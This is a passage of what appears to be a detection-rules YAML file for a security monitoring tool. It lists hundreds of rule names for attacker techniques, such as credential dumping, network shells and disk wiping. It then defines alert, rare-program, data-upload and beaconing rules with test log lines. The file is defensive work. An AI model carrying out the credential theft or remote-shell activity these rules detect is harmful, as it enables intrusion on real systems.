# Built-in rules that "massif rules upgrade" does not offer again: account-credential-added account-disguised account-file-changed account-hidden-in-registry account-lifecycle account-lock account-names-guessed account-protection-removed account-risk accounts-removed-in-bulk admin-share-opened administrator-logon-with-ntlm administrator-rights-probed auditing-weakened authentication-coerced authentication-package-registered aws-access-removed aws-account-recovery-changed aws-account-surveyed aws-backups-removed aws-bucket-listed-anonymously aws-buckets-listed-and-read aws-capacity-extended aws-cloudshell-used aws-cluster-access-granted aws-command-on-instance aws-console-logins-failed aws-costly-instances aws-credential-added aws-credential-for-other-user aws-data-exported aws-data-store-deleted aws-database-read-by-hand aws-defense-change-failed aws-detection-disabled aws-detection-weakened aws-disk-copied aws-domain-transferred aws-function-changed aws-image-added-by-hand aws-instance-credentials-moved aws-instance-login aws-instance-password-read aws-instance-role-explores aws-instances-stopped aws-inventory-requested aws-job-with-role aws-key-made-unusable aws-key-tried-out aws-logging-reduced aws-login-from-several-addresses aws-login-policy-changed aws-login-without-mfa aws-many-deletions aws-many-lists-requested aws-models-used aws-network-filter-removed aws-objects-downloaded aws-objects-encrypted-for-ransom aws-objects-expire-early aws-opened-to-internet aws-organization-changed aws-outside-identity-trusted aws-parameters-decrypted aws-password-reset aws-permission-probing aws-permissions-changed aws-policy-allows-everything aws-regions-enumerated aws-resale-value-checked aws-resource-open-to-everyone aws-resource-shared aws-role-trust-changed aws-role-trusts-everyone aws-roles-guessed aws-root-used aws-safeguard-removed aws-secret-read-by-hand aws-secrets-read aws-services-enumerated aws-session-minted aws-snapshot-shared aws-startup-script-changed aws-traffic-mirrored aws-user-created aws-user-data-read azure-access-extended azure-automation-changed azure-backups-removed azure-command-on-machine azure-data-exposed azure-defense-removed azure-firewall-opened azure-keys-read azure-machine-console-opened azure-resources-deleted azure-secrets-read azure-traffic-captured bits-transfer-suspicious built-in-account-changed certificate-authority-changed certificate-for-other-identity cloud-admin-granted cloud-attack-tool cloud-credential-added cloud-federation-changed cloud-logging-disabled cloud-mfa-removed cloud-resource-made-public code-injected-into-lsass code-integrity-violated code-stored-in-registry collector-behind collector-failing com-class-hijacked command-output-fetched computer-account-created computer-password-reset container-lifecycle credential-dump-written credential-protection-lowered credential-tool-found cron-file-changed database-command-execution debug-privilege-used debugger-registered defender-disabled defender-exclusion-added defender-malware-found defender-weakened delegation-granted directory-control-granted directory-database-copied directory-permissions-changed directory-queried-by-unusual-program directory-read-in-bulk directory-replicated disk-encryption-started disk-read-directly domain-controller-registered domain-discovery domain-policy-changed domain-trust-changed dpapi-backup-key-read driver-installed-from-unusual-place driver-signing-disabled driver-suspicious duo-administrator-added duo-bypass-code duo-fraud-reported duo-secret-viewed elevated-program-hijacked entra-account-added entra-account-taken-over entra-accounts-removed entra-application-added entra-application-given-data entra-conditional-access-changed entra-device-code-login entra-directory-exported entra-fraud-reported entra-high-risk entra-legacy-login entra-login-method-added entra-login-stopped entra-owner-added entra-risky-login entra-role-controls-changed entra-scripted-login entra-tenant-trust-changed exchange-backdoor-installed exchange-mail-exported execution-blocked explicit-credentials-from-shell exposure-next exposure-path file-time-forged files-changed-with-packages files-copied-to-cloud files-not-watched firewall-admin-from-internet gcp-accelerated-instance gcp-account-impersonated gcp-code-deployed-by-hand gcp-data-destroyed gcp-data-exported gcp-firewall-opened gcp-identity-added gcp-instance-metadata-changed gcp-logging-reduced gcp-organization-control-removed gcp-permission-probing gcp-privileged-pod gcp-secrets-read github-access-added github-protection-bypassed github-protection-removed github-repositories-cloned github-repository-deleted github-repository-public github-repository-transferred github-restriction-lifted github-runner-added github-secret-exposed group-policy-changed guessing-at-haproxy guessing-without-address host-enumerated-over-smb host-risk idmef-alert ids-alert-high ids-alert-low ids-alert-medium ids-outside-alert-low ids-outside-alert-medium iis-module-added impersonation-pipe implant-pipe impossible-travel integrity-baseline-lost intel-destination-address intel-domain intel-email-sender intel-file-hash intel-source-address kerberos-from-unusual-program keycloak-impersonation kubernetes-anonymous-access kubernetes-cluster-admin kubernetes-credential-issued kubernetes-events-deleted kubernetes-exec kubernetes-node-network-used kubernetes-node-reached kubernetes-permission-probing kubernetes-privileged-pod kubernetes-privileged-workload kubernetes-role-allows-escalation kubernetes-role-for-everyone kubernetes-secrets-listed kubernetes-token-used-by-hand kubernetes-webhook-changed kubernetes-workload-persists kubernetes-workloads-deleted library-registered-for-loading library-side-loaded linux-access-control-disabled linux-account-file-written linux-accounts-listed linux-audit-disabled linux-boot-script-written linux-certificate-trusted linux-compiled-in-temporary linux-container-discovery linux-container-escape linux-credential-files linux-cron-written linux-data-decoded linux-data-destroyed linux-data-staged linux-data-uploaded linux-decoded-run linux-discovery linux-disk-wiped linux-download-from-address linux-download-run linux-file-locked linux-file-time-forged linux-files-encrypted linux-files-served linux-firewall-disabled linux-hidden-program linux-history-read linux-history-removed linux-host-container linux-host-crashed linux-job-scheduled linux-key-appended linux-keystrokes-logged linux-library-preloaded linux-memory-read linux-metadata-credentials linux-miner linux-module-inserted linux-network-scan linux-network-shell linux-pam-changed linux-password-attack-tool linux-password-search linux-pod-token-read linux-private-keys linux-privilege-exploit linux-privilege-search linux-process-hidden linux-profile-written linux-protection-disabled linux-root-account linux-screen-captured linux-script-shell linux-server-started-shell linux-service-account-explores linux-service-written linux-shell-disguised linux-ssh-spread linux-ssh-tunnel linux-sshd-weakened linux-system-account-opened linux-system-program-replaced linux-temporary-program linux-terminal-spawned linux-tunnel-tool linux-web-shell-written local-account-created local-groups-listed logging-disabled-in-registry login-configuration-changed login-from-guessing-address login-from-guessing-name logon-package-unknown logon-process-registered-by-user logon-program-changed logon-relayed-locally logon-with-other-credentials lsass-handle-opened lsass-memory-read m365-content-searched m365-files-downloaded m365-mail-flow-changed m365-mailbox-access-granted m365-mailbox-audit-reduced m365-many-deletions m365-protection-removed m365-sharing-widened mail-forwarding-added mail-hidden many-credentials-tried mfa-fatigue name-resolution-hijacked object-permissions-changed office-protection-lowered okta-access-removed okta-admin-console-denied okta-application-secret-read okta-attack-reported okta-login-through-proxy okta-policy-changed okta-session-moved okta-threat-detected okta-user-impersonated owa-login-guessing package-installed-from-url password-changed-by-other password-database-opened password-file-changed password-manager-read password-never-expires password-policy-read port-forwarding-configured powershell-amsi-bypass powershell-changes-directory-rights powershell-code-from-storage powershell-downgraded powershell-downloads-program powershell-encoded-command powershell-explores-domain powershell-exports-mail powershell-guesses-passwords powershell-hidden-command powershell-hides-traces powershell-impersonates powershell-in-other-process powershell-in-other-program powershell-injects-code powershell-loads-assembly powershell-obfuscated powershell-profile-changed powershell-queries-directory powershell-records-input powershell-remote-session powershell-runs-decoded-code powershell-steals-credentials preload-file-changed print-spooler-abused privileged-groups-listed process-image-replaced process-opened-for-injection product-alert-critical product-alert-high product-alert-low product-alert-medium program-controlled-over-dcom program-copied-to-admin-share program-dropped-by-document program-in-data-stream program-on-one-host program-written-remotely protection-disabled-in-registry protective-service-disabled protective-task-disabled ransom-notes-written recovery-password-set regular-connections remote-access-service-installed remote-desktop-denied remote-desktop-from-internet remote-desktop-opened remote-desktop-probed remote-desktop-tunneled remote-execution-pipe remote-service-enabled remote-service-from-unusual-program remote-shell-opened restricted-account-used root-key-added run-key-set-by-script run-key-suspicious saved-credentials-read script-engine-in-unexpected-process security-process-crashed sensitive-group-joined server-plugin-loaded service-command-changed service-in-unusual-place service-ticket-with-weak-cipher service-writes-to-pipe services-or-tasks-controlled-remotely share-created shares-scanned short-lived-membership short-lived-task sid-history-added slow-guessing source-unparsed sql-server-access-granted sql-server-audit-changed sql-server-commands-enabled ssh-key-file-changed ssh-key-guessing standalone-administrator-added startup-file-created sudoers-file-changed suspicious-task sysmon-stopped system-file-planted system-process-opened system-time-set system-tool-connects-out systemd-file-changed task-runs-shell thread-injected ticket-delegated ticket-forged ticket-requested-with-hash ticket-without-preauthentication tickets-for-many-hosts trust-settings-changed tunnel-service-resolved uac-bypass-prepared uac-disabled upload-above-baseline user-right-granted vulnerability-exploit-reported web-shell-written win-accessibility-replaced win-account-added-by-command win-account-revived-by-command win-accounts-listed win-accounts-removed-by-command win-admin-share-used win-administrators-listed win-attack-tool win-authentication-forced win-autostart-set-by-command win-bits-job-by-command win-boot-protection-disabled win-browser-secrets-read win-code-injected-by-command win-command-obfuscated win-console-starts-shell win-credential-store-copied win-data-archived win-data-services-stopped win-database-opened-by-command win-database-starts-shell win-dcom-execution win-defender-exclusion-by-command win-defender-weakened-by-command win-defenses-listed win-directory-collected win-disguised-program win-disk-wiped-or-locked win-dotnet-proxy win-escalation-paths-searched win-file-decoded win-file-hidden win-file-uploaded win-firewall-disabled-by-command win-firewall-opened-by-command win-group-joined-by-command win-host-explored win-host-process-without-arguments win-indirect-execution win-installer-proxy win-interactive-system-shell win-library-from-writable-folder win-load-point-set-by-command win-log-cleared-by-command win-logging-disabled win-logon-protection-weakened win-logon-screen-shell win-mshta-runs-code win-network-scanned win-other-proxy win-output-sent-to-share win-passwords-searched win-permissions-opened win-pipe-impersonation win-policies-listed win-port-forwarded win-private-key-exported win-privileges-listed win-process-memory-dumped win-program-from-remote-disk win-program-in-odd-folder win-proxy-starts-shell win-regsvr32-runs-code win-remote-access-enabled win-remote-command-sent win-remote-control-installed win-remote-service-runs win-remote-shell-received win-renamed-system-tool win-root-certificate-added win-run-as-other-account win-rundll32-runs-code win-screen-recorded win-script-from-download win-security-tool-stopped win-server-module-installed win-service-account-becomes-system win-service-accounts-listed win-service-created-by-command win-service-from-writable-folder win-service-permissions-changed win-service-redirected win-service-starts-shell win-session-hijacked win-shadow-copy-created win-share-created win-shares-listed win-shell-bound-to-network win-spn-added win-stored-credentials-listed win-system-checks-identity win-system-name-elsewhere win-system-process-starts-shell win-system-process-wrong-parent win-task-created-by-command win-task-runs-interpreter win-task-starts-script win-tickets-handled win-tool-downloads-file win-traces-erased win-traffic-captured win-trusts-listed win-uac-bypass win-uac-bypass-through-com win-uac-weakened win-user-protection-weakened win-viewer-starts-shell win-web-server-starts-shell win-wmi-process-created win-wmi-starts-shell win-wmi-subscription-by-command win-xsl-script windows-firewall-disabled windows-firewall-opened windows-guessing-without-address wmi-subscription-created workspace-account-at-risk workspace-admin-granted workspace-application-given-data workspace-application-trusted workspace-data-redirected workspace-file-public workspace-files-downloaded workspace-login-rules-changed workspace-suspicious-login zone-transfer-rejected
# The rules for alarms, which must be equal on all cores. This copy holds until the first "massif rules apply".
# docs/detect/rules.md explains their language. To test a change: massif rules test FILE
rules:

  # alerts.yaml
  # Products that name a host or an account. A custom parser joins them by setting the action and the label.
  - id: product-alert-critical
    version: 1
    title: Critical alert from a security product
    description: >-
      A product such as Falco, GuardDuty, Defender, CrowdStrike or Wazuh reported this; rule.name is its detection. Isolate the host or
      disable the account, and then review the alert in that product.
    severity: critical
    where: >-
      event.action == alert and not event.dataset in (generic, suricata.eve, suricata.fast, zeek.notice)
      and labels.alert_severity == critical
    key: [rule.name, host.name?, user.name?]
    examples:
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Critical","rule":"Shell in a container"}'
        alarms: [Shell in a container web-1]
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Error","rule":"Shell in a container"}'
        alarms: []

  - id: product-alert-high
    version: 1
    title: High-severity alert from a security product
    description: >-
      A product such as Falco, GuardDuty, Defender, CrowdStrike or Wazuh reported this; rule.name is its detection. Review the alert in
      that product now, and check what else the host and the account did.
    severity: high
    where: >-
      event.action == alert and not event.dataset in (generic, suricata.eve, suricata.fast, zeek.notice)
      and labels.alert_severity == high
    key: [rule.name, host.name?, user.name?]
    examples:
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Error","rule":"Shell in a container"}'
        alarms: [Shell in a container web-1]
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Warning","rule":"Shell in a container"}'
        alarms: []

  - id: product-alert-medium
    version: 1
    title: Medium-severity alert from a security product
    description: >-
      A product such as Falco, GuardDuty, Defender, CrowdStrike or Wazuh reported this; rule.name is its detection. Check whether the
      activity was expected, and add an exception if it was.
    severity: medium
    where: >-
      event.action == alert and not event.dataset in (generic, suricata.eve, suricata.fast, zeek.notice)
      and labels.alert_severity == medium
    key: [rule.name, host.name?, user.name?]
    examples:
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Warning","rule":"Shell in a container"}'
        alarms: [Shell in a container web-1]
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Notice","rule":"Shell in a container"}'
        alarms: []

  - id: product-alert-low
    version: 1
    title: Low-severity alert from a security product
    description: >-
      A product such as Falco, GuardDuty, Defender, CrowdStrike or Wazuh reported this; rule.name is its detection. It matters mainly as
      context for other alarms about the same host or account.
    severity: low
    where: >-
      event.action == alert and not event.dataset in (generic, suricata.eve, suricata.fast, zeek.notice)
      and labels.alert_severity == low
    key: [rule.name, host.name?, user.name?]
    examples:
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Notice","rule":"Shell in a container"}'
        alarms: [Shell in a container web-1]
      - lines:
          - '{"hostname":"web-1","output":"x","priority":"Informational","rule":"Shell in a container"}'
        alarms: []

  # Network sensors. Their keys have neither the sensor nor the destination, which would join unrelated hosts into one incident.
  # The last condition of each leaves out what malware-talks-to-internet reports.
  - id: ids-alert-high
    version: 1
    title: High-severity IDS alert
    description: >-
      Suricata, Snort or Zeek saw a serious attack from this address; rule.name is the signature. Check whether the target is vulnerable,
      and what it did next.
    severity: high
    where: >-
      event.action == alert and event.dataset in (suricata.eve, suricata.fast, zeek.notice) and labels.alert_severity == high
      and not (source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and labels.alert_category like ("A Network Trojan was detected", "Malware Command and Control Activity Detected",
      "*Domain Observed Used for C2*", "Crypto Currency Mining Activity Detected", "Targeted Malicious Activity was Detected",
      "Exploit Kit Activity Detected"))
    key: [rule.name, source.ip?]
    close_seconds: 86400
    examples:
      - lines:
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.7","alert":{"signature_id":9000001,"signature":"SMB exploit","category":"Misc Attack","severity":1}}'
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.8","alert":{"signature_id":9000001,"signature":"SMB exploit","category":"Misc Attack","severity":1}}'
        alarms: [SMB exploit 203.0.113.9]
      - lines:
          - '{"event_type":"alert","src_ip":"10.1.1.7","dest_ip":"203.0.113.9","alert":{"signature_id":9000001,"signature":"Beacon","category":"A Network Trojan was detected","severity":1}}'
        alarms: []

  - id: ids-alert-medium
    version: 1
    title: Medium-severity IDS alert from an internal address
    description: >-
      Suricata, Snort or Zeek reported traffic from this host; rule.name is the signature. Find the program that sent it, and add an
      exception if it is expected.
    severity: medium
    where: >-
      event.action == alert and event.dataset in (suricata.eve, suricata.fast, zeek.notice) and labels.alert_severity == medium
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not labels.alert_category like ("A Network Trojan was detected", "Malware Command and Control Activity Detected",
      "*Domain Observed Used for C2*", "Crypto Currency Mining Activity Detected", "Targeted Malicious Activity was Detected",
      "Exploit Kit Activity Detected")
    key: [rule.name, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '{"event_type":"alert","src_ip":"10.1.1.7","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Odd request","category":"Misc Attack","severity":2}}'
        alarms: [Odd request 10.1.1.7]
      - lines:
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Odd request","category":"Misc Attack","severity":2}}'
        alarms: []

  - id: ids-alert-low
    version: 1
    title: Low-severity IDS alert from an internal address
    description: >-
      Suricata, Snort or Zeek reported traffic from this host; rule.name is the signature. Find the program that sent it, and add an
      exception if it is expected.
    severity: low
    where: >-
      event.action == alert and event.dataset in (suricata.eve, suricata.fast, zeek.notice) and labels.alert_severity == low
      and not labels.alert_category in ("Not Suspicious Traffic", "Generic Protocol Command Decode")
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
      and not labels.alert_category like ("A Network Trojan was detected", "Malware Command and Control Activity Detected",
      "*Domain Observed Used for C2*", "Crypto Currency Mining Activity Detected", "Targeted Malicious Activity was Detected",
      "Exploit Kit Activity Detected")
    key: [rule.name, source.ip]
    close_seconds: 86400
    examples:
      - lines:
          - '{"event_type":"alert","src_ip":"10.1.1.7","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Odd request","category":"Misc Attack","severity":3}}'
        alarms: [Odd request 10.1.1.7]
      - lines:
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Odd request","category":"Misc Attack","severity":3}}'
          - '{"event_type":"alert","src_ip":"10.1.1.7","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Bad checksum","category":"Generic Protocol Command Decode","severity":3}}'
        alarms: []

  # Thousands of scanners trigger the same signatures every day, so all outside addresses share one alarm for each.
  - id: ids-outside-alert-medium
    version: 1
    title: Medium-severity IDS alerts from outside
    description: >-
      Suricata, Snort or Zeek reported traffic from outside addresses; rule.name is the signature. Most of it is routine scanning. Check
      whether the targets should be reachable.
    severity: medium
    where: >-
      event.action == alert and event.dataset in (suricata.eve, suricata.fast, zeek.notice) and labels.alert_severity == medium
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
    key: [rule.name]
    close_seconds: 86400
    examples:
      - lines:
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":2}}'
          - '{"event_type":"alert","src_ip":"198.51.100.7","dest_ip":"10.1.1.8","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":2}}'
        alarms: [Listed scanner]
      - lines:
          - '{"event_type":"alert","src_ip":"10.1.1.7","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":2}}'
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":4}}'
        alarms: []

  - id: ids-outside-alert-low
    version: 1
    title: Low-severity IDS alerts from outside
    description: >-
      Suricata, Snort or Zeek reported traffic from outside addresses; rule.name is the signature. Most of it is routine scanning. Check
      whether the targets should be reachable.
    severity: low
    where: >-
      event.action == alert and event.dataset in (suricata.eve, suricata.fast, zeek.notice) and labels.alert_severity == low
      and not labels.alert_category in ("Not Suspicious Traffic", "Generic Protocol Command Decode")
      and not source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7)
    key: [rule.name]
    close_seconds: 86400
    examples:
      - lines:
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":3}}'
          - '{"event_type":"alert","src_ip":"198.51.100.7","dest_ip":"10.1.1.8","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":3}}'
        alarms: [Listed scanner]
      - lines:
          - '{"event_type":"alert","src_ip":"10.1.1.7","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":3}}'
          - '{"event_type":"alert","src_ip":"203.0.113.9","dest_ip":"10.1.1.9","alert":{"signature_id":9000001,"signature":"Listed scanner","category":"Misc Attack","severity":4}}'
        alarms: []

  # analytics.yaml
  - id: program-on-one-host
    version: 1
    title: A program that no other host has run
    description: >-
      A host started a program whose name no host had run during the week before, and that no other host runs. New tools and installers
      look like this, and so does malware. Check where the file came from and which process started it.
    severity: low
    attack: [T1204.002]
    search: >-
      event.category == process and event.action == process_started and exists process.executable and exists host.name
      | stats dc(host.name) as hosts, min(host.name) as only_host, min(event.created) as first by process.executable
      | eval name = lower(replace(process.executable, "^.*[\\\\/]", ""))
      | eventstats sum(hosts) as hosts_with_name by name
      | eventstats max(hosts) as fleet, min(first) as history
      | where hosts_with_name == 1 and first > now() - 2h and fleet >= 10 and history < now() - 3d
      | stats max(first) as newest by only_host
      | sort -newest | head 100
      | rename only_host as host.name
    every: 1h
    over: 7d
    key: [host.name] # A rollout of many programs is one alarm, whose events name them.
    examples:
      - lines:
          - repeat: 10
            line: '<14>1 2026-11-26T08:00:00Z pc-{n}.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: /usr/bin/bash}
          - line: '<14>1 2026-12-01T08:00:00Z pc-7.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: /tmp/kworkerd}
          - line: '<14>1 2026-12-01T08:00:01Z pc-7.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: /tmp/kthreadx}
        alarms: [pc-7.example]
      - lines: # The same program in another directory.
          - repeat: 10
            line: '<14>1 2026-11-26T08:00:00Z pc-{n}.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: 'C:\Chat\1.0\Chat.exe'}
          - line: '<14>1 2026-12-01T08:00:00Z pc-7.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: 'C:\Chat\1.1\chat.exe'}
        alarms: []
      - lines: # A new domain.
          - repeat: 10
            line: '<14>1 2026-11-30T08:00:00Z pc-{n}.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: /usr/bin/bash}
          - line: '<14>1 2026-12-01T08:00:00Z pc-7.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: /tmp/kworkerd}
        alarms: []
      - lines: # Too few hosts to call anything rare.
          - repeat: 9
            line: '<14>1 2026-11-26T08:00:00Z pc-{n}.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: /usr/bin/bash}
          - line: '<14>1 2026-12-01T08:00:00Z pc-7.example audit - - - started'
            fields: {event.category: process, event.action: process_started, process.executable: /tmp/kworkerd}
        alarms: []

  - id: upload-above-baseline
    version: 1
    title: A host sent far more data to the internet than on earlier days
    description: >-
      Within a day, a host sent over 500 MB to public addresses, and five times as much as on any of its previous days. This can be a new
      backup or data theft. Find the destinations that received the data, and ask the owner of the host.
    severity: medium
    attack: [T1048, T1567]
    search: >-
      event.category == network and event.action == disconnected and labels.bytes_sent > 0
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7) and exists destination.ip
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
      | eval days_ago = floor((now() - event.created) / 1d)
      | stats sum(labels.bytes_sent) as sent by source.ip, days_ago
      | eval earlier = if(days_ago > 0, sent, null())
      | eventstats max(earlier) as baseline, count(earlier) as days by source.ip
      | where days_ago == 0 and days >= 3 and sent > 500000000 and sent > 5 * baseline
      | sort -sent | head 100
    every: 6h
    over: 8d
    key: [source.ip]
    examples:
      - lines:
          - repeat: 3
            every_seconds: 86400
            line: '{"ts":"2026-11-27T00:00:00Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"198.51.100.80","id.resp_p":443,"proto":"tcp","conn_state":"SF","orig_bytes":40000000,"resp_bytes":900}'
          - line: '{"ts":"2026-12-01T00:00:00Z","uid":"C9","id.orig_h":"10.1.1.7","id.orig_p":46409,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","orig_bytes":900000000,"resp_bytes":900}'
        alarms: [10.1.1.7]
      - lines: # It sends this much every day.
          - repeat: 5
            every_seconds: 86400
            line: '{"ts":"2026-11-27T00:00:00Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"198.51.100.80","id.resp_p":443,"proto":"tcp","conn_state":"SF","orig_bytes":900000000,"resp_bytes":900}'
        alarms: []
      - lines: # Two days are no baseline.
          - repeat: 2
            every_seconds: 86400
            line: '{"ts":"2026-11-27T00:00:00Z","uid":"C{n}","id.orig_h":"10.1.1.7","id.orig_p":46408,"id.resp_h":"198.51.100.80","id.resp_p":443,"proto":"tcp","conn_state":"SF","orig_bytes":40000000,"resp_bytes":900}'
          - line: '{"ts":"2026-12-01T00:00:00Z","uid":"C9","id.orig_h":"10.1.1.7","id.orig_p":46409,"id.resp_h":"203.0.113.9","id.resp_p":443,"proto":"tcp","conn_state":"SF","orig_bytes":900000000,"resp_bytes":900}'
        alarms: []

  - id: regular-connections
    version: 1
    title: Connections at regular intervals to a new address (beaconing)
    description: >-
      For two hours, a host connected at a steady rate, at least every ten minutes, to a public address that no other host uses and that
      was not contacted earlier that day. Implants wait for commands like this, and so do some new agents. Identify the owner of the
      address and the process that connects to it.
    severity: low
    attack: [T1071]
    # Slots 1 to 12 are the last two hours, without the one that is still filling. Older events only show which addresses are known.
    # Counts by slot tolerate jitter, and need far less memory than the intervals between events.
    search: >-
      event.category == network and event.action in (connected, disconnected) and not destination.port in (53, 123)
      and source.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, fc00::/7) and exists destination.ip
      and not destination.ip in (10.0.0.0/8, 172.16.0.0/12, 192.168.0.0/16, 100.64.0.0/10, 127.0.0.0/8, 224.0.0.0/4, fc00::/7, fe80::/10, ff00::/8)
      | eval slot = floor((now() - _time) / 10m), slot = if(slot >= 1 and slot <= 12, slot, null()), client = if(isnull(slot), null(), source.ip)
      | stats count() as connections, min(_time) as first by destination.ip, client, event.action, slot
      | stats count(slot) as slots, min(connections) as fewest, max(connections) as most, min(first) as first by destination.ip, client, event.action
      | stats dc(client) as clients, min(client) as client, min(first) as first,
      count(slots == 12 and most <= 1 + fewest * 1.2 and most <= 120) as regular by destination.ip
      | eval suspect = if(regular > 0 and clients == 1 and first > now() - 5h, destination.ip, null())
      | stats dc(client) as clients, min(client) as client, min(first) as first by suspect
      | eventstats max(clients) as fleet, min(first) as history
      | where isnotnull(suspect) and fleet >= 5 and history < now() - 20h
      | head 100
      | rename client as source.ip, suspect as destination.ip
    every: 2h
    over: 1d
    key: [source.ip, destination.ip]
    examples:
      - lines:
          - line: '<4>1 2026-11-30T10:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.1 DST=198.51.100.80 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T07:{n}0:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T08:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T08:{n}0:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T09:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T09:01:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.{n} DST=198.51.100.8{n} PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T09:15:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.1 DST=198.51.100.80 PROTO=TCP SPT=4000 DPT=443'
        alarms: [10.1.1.7 203.0.113.9]
      - lines: # The address was in use the day before.
          - line: '<4>1 2026-11-30T10:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.1 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T07:{n}0:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T08:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T08:{n}0:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T09:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.7 DST=203.0.113.9 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
            line: '<4>1 2026-12-01T09:01:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.{n} DST=198.51.100.8{n} PROTO=TCP SPT=4000 DPT=443'
          - line: '<4>1 2026-12-01T09:15:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.1 DST=198.51.100.80 PROTO=TCP SPT=4000 DPT=443'
        alarms: []
      - lines: # The rate varies.
          - line: '<4>1 2026-11-30T10:00:00Z fw-1.example kernel - - - [UFW ALLOW] IN=eth1 OUT=eth0 SRC=10.1.1.1 DST=198.51.100.80 PROTO=TCP SPT=4000 DPT=443'
          - repeat: 5
